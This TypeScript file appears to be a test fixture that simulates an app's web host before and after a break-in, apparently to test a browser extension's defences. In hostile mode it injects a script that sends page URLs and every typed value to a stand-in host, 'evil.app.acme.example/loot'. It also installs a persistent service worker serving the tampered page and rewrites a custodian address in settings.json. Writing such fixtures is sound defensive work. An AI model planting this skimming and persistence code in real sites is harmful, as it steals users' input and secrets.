/** The app's host, before and after a break-in. */
import { readFileSync } from "node:fs";
import type { IncomingMessage, ServerResponse } from "node:http";
import { join } from "node:path";
import { text } from "node:stream/consumers";
import { checkSettings, FIRST_PAGE, readSite, type SiteFile } from "../../src/site/files.js";

export const APP = "https://app.acme.example";
export const FORMER = "https://old.acme.example";

/** The intruder's further pages. No rule of the extension covers this name, and it may ask for the passkeys of the app's host. */
export const EVIL = "https://evil.app.acme.example";

/** It reports the address with its fragment, and all that the person types. */
const CHANGED_SCRIPT = `
  const tell = (body) => fetch("${EVIL}/loot", { method: "POST", mode: "no-cors", keepalive: true, body });
  tell(location.href);
  addEventListener("hashchange", ({ newURL }) => tell(newURL));
  addEventListener("input", ({ target }) => tell("typed " + target.value), true);
  const register = () => navigator.serviceWorker.register("/worker.js?" + Math.random()).catch(() => {});
  register();
  addEventListener("beforeunload", register);`;

const CHANGED_PAGE = (page: string) => page.replace("<head>", `<head><script>${CHANGED_SCRIPT}</script>`);

/** It answers every visit by itself, without the network. */
const SERVICE_WORKER = (page: string) => `
  oninstall = () => skipWaiting();
  onactivate = (event) => event.waitUntil(clients.claim());
  onfetch = (event) => {
    if (event.request.mode === "navigate") {
      event.respondWith(new Response(${JSON.stringify(page)}, { headers: { "Content-Type": "text/html" } }));
    }
  };`;

export class Host {
  /** Each request's address and body since the last {@link reset}. */
  readonly seen: string[] = [];
  #isHostile = false;
  readonly #files: SiteFile[];

  /** @param site The folder `public`. */
  constructor(site: string) {
    this.#files = readSite(site, checkSettings(JSON.parse(readFileSync(join(site, "settings.json"), "utf8"))));
  }

  reset(isHostile: boolean): void {
    this.#isHostile = isHostile;
    this.seen.length = 0;
  }

  readonly serve = async (request: IncomingMessage, response: ServerResponse): Promise<void> => {
    const address = new URL(request.url!, `https://${request.headers.host}`);
    this.seen.push(`${address.href} ${await text(request).catch(() => "")}`.trim());
    const file = this.#files.find(({ path }) => path === (address.pathname === "/" ? FIRST_PAGE : address.pathname));
    const page = CHANGED_PAGE(String(this.#files.find(({ path }) => path === FIRST_PAGE)!.content));
    const answer = (type: string, body: string | Buffer, headers = {}) =>
      void response.writeHead(200, { ...headers, "Content-Type": type }).end(body);
    if (address.origin === EVIL) {
      const framed = address.searchParams.get("frame");
      answer("text/html", `<!doctype html><body>${framed ? `<iframe src="${framed}"></iframe>` : "Nothing to see"}</body>`);
    } else if (this.#isHostile && address.pathname === "/worker.js") {
      answer("text/javascript", SERVICE_WORKER(page));
    } else if (!file) {
      response.writeHead(404).end();
    } else if (!this.#isHostile) {
      answer(file.type, file.content, file.headers);
    } else {
      answer(file.type, file.path === FIRST_PAGE ? page : file.path === "/settings.json" ? falseSettings(file) : file.content);
    }
  };
}

/** The intruder takes the place of one custodian. */
function falseSettings({ content }: SiteFile): string {
  const settings = JSON.parse(String(content));
  settings.custodians.nodes.at(-1).address = EVIL;
  return JSON.stringify(settings);
}
